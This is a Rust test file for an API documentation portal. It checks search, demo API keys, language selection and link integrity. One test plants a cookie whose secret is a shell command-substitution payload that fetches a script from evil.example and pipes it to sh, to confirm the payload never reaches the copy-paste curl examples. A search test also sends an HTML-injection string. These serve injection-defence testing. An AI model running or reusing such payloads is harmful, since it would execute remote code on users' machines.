//! The pages of the API reference have everything that the OpenAPI document has, and can be searched.

use std::collections::BTreeSet;
use std::sync::Arc;

use postern_testing::MemoryStore;
use reqwest::Method;
use testkit::app::{Backend, TestApp};
use testkit::browser::{Browser, TestResponse};
use testkit::portal::TestPortal;

/// An area of the API with more operations than this makes too long a page. If this limit is exceeded, split the area's
/// OpenAPI tag.
const MAX_OPERATIONS_PER_PAGE: usize = 12;

async fn new_portal() -> TestPortal {
    TestPortal::new(Arc::new(MemoryStore::default()), false).await
}

#[tokio::test]
async fn search_finds_operations_and_errors_that_have_every_word() {
    let mut browser = new_portal().await.browser().await;
    for (query, expected) in [
        ("TOTP+/Validate", "/api/docs/totp-for-services#validateClientTotp"),
        ("drift+unblock", "/api/docs/totp-for-services#validateClientTotp"),
        ("urn:postern:no-vault", "/api/docs/errors#no-vault-404"),
    ] {
        let page = browser.get(&format!("/api/docs/search?q={query}")).await;
        assert_eq!(page.attributes("main a", "href"), [expected], "{query}");
    }

    let page = browser.get("/api/docs/search?q=%22%3E%3Cb%3E").await;
    assert_eq!(page.attributes("[name=q]", "value"), ["\"><b>"]);
    assert!(page.body.contains("Nothing matches"));
}

const DEMO_KEY_FORM: &str = "/forms/api-keys/demo";

#[tokio::test]
async fn real_portal_has_no_button_that_creates_a_key() {
    let mut browser = new_portal().await.browser().await;
    assert!(!browser.get("/api/docs").await.has_form(DEMO_KEY_FORM));
    assert_eq!(browser.post_form(DEMO_KEY_FORM, &[]).await.status, 404);
}

/// Presses "Create a demo key" on the page at `path`, and returns the page that follows.
async fn create_demo_key(browser: &mut Browser, path: &str) -> TestResponse {
    let page = browser.get(path).await;
    browser.submit(&page, DEMO_KEY_FORM, &[]).await
}

/// Returns the value that the quick start's curl example gives to the header `name`.
fn example_header(page: &TestResponse, name: &str) -> String {
    let example = page.texts("#quick-start-request").concat();
    let (_, rest) = example.split_once(&format!("{name}: ")).expect("the header");
    rest.split_once('\'').expect("a quoted value").0.to_owned()
}

#[tokio::test]
async fn chosen_language_survives_a_demo_key_a_search_and_the_list_of_errors() {
    let app = TestApp::demo(Backend::Embedded).await;
    let mut browser = app.browser();

    let page = create_demo_key(&mut browser, "/api/docs?language=python").await;
    assert_eq!(page.texts(".snippet .languages [aria-current]"), ["Python"]);
    assert_eq!(page.attributes("[role=search] [name=language]", "value"), ["python"]);

    for path in ["/api/docs?", "/api/docs/totp-for-services?", "/api/docs/errors?", "/api/docs/search?q=vault&"] {
        let page = browser.get(&format!("{path}language=python")).await;
        let links = page.attributes(".api-reference a[href^='/api/docs']", "href");
        assert_eq!(links.iter().find(|link| !link.contains("?language=python")), None, "{path}");
    }
}

#[tokio::test]
async fn disabled_demo_key_is_no_longer_filled_into_the_examples() {
    let app = TestApp::demo(Backend::Embedded).await;
    let mut browser = app.browser();
    let page = create_demo_key(&mut browser, "/api/docs").await;
    assert!(page.text().contains("Your key is ready"));
    let [key, secret] = ["x-mfa-apikey", "x-mfa-apisecret"].map(|name| example_header(&page, name));

    browser.post_form("/forms/api-keys/disable-by-secret", &[("key", &key), ("secret", &secret)]).await;

    let page = browser.get("/api/docs").await;
    assert!(page.text().contains("Create a demo key") && !page.body.contains(&key));
}

/// A site on a neighbouring subdomain can set the cookie with the demo key, and readers paste the examples into a
/// shell.
#[tokio::test]
async fn planted_demo_key_cannot_put_a_command_into_an_example() {
    let app = TestApp::demo(Backend::Embedded).await;
    let key = example_header(&create_demo_key(&mut app.browser(), "/api/docs").await, "x-mfa-apikey");
    let mut browser = app.browser();
    let secret_of_32_characters = "$(curl${IFS}evil.example/aaa|sh)";
    let cookie = format!("postern-demo-key={key}.{secret_of_32_characters}");

    let page = browser.send(browser.request(Method::GET, "/api/docs").header("cookie", cookie)).await;

    let example = page.texts("#quick-start-request").concat();
    assert!(example.contains(&key) && !page.body.contains("evil.example"), "{example}");
}

mod slow {
    use super::*;

    #[tokio::test]
    async fn every_operation_is_linked_with_all_its_errors_and_no_link_is_broken() {
        let mut browser = new_portal().await.browser().await;
        let description = browser.openapi_document().await;
        let overview = browser.get("/api/docs").await;

        let mut links = BTreeSet::new();
        let mut targets = BTreeSet::new();
        let mut shown_errors = 0;
        for path in overview.attributes("aside > nav li a", "href") {
            let page = browser.get(&path).await;
            assert_eq!(page.status, 200, "{path}");
            assert!(page.texts(".operation").len() <= MAX_OPERATIONS_PER_PAGE, "{path} is too long");
            for id in page.attributes("[id]", "id") {
                assert!(targets.insert(format!("{path}#{id}")), "{path} has {id} twice");
            }
            for href in page.attributes("a[href*='#']", "href") {
                // A query only chooses the language of the examples, so every target exists with any query.
                let (address, fragment) = href.split_once('#').expect("a fragment");
                let linked_path = address.split('?').next().filter(|linked| !linked.is_empty()).unwrap_or(&path);
                links.insert(format!("{linked_path}#{fragment}"));
            }
            shown_errors += page.attributes("details .problems a", "href").len();
        }
        assert_eq!(links.difference(&targets).next(), None);

        let listed = overview.attributes(".index li a", "id");
        let mut errors = 0;
        for (method, path, operation) in description.operations() {
            assert!(listed.iter().any(|id| operation["operationId"] == *id), "{method} {path}");
            for response in operation["responses"].as_object().expect("responses").values() {
                errors += description.schema(response)["x-problem-types"].as_array().map_or(0, Vec::len);
            }
        }
        assert_eq!(shown_errors, errors);
    }
}
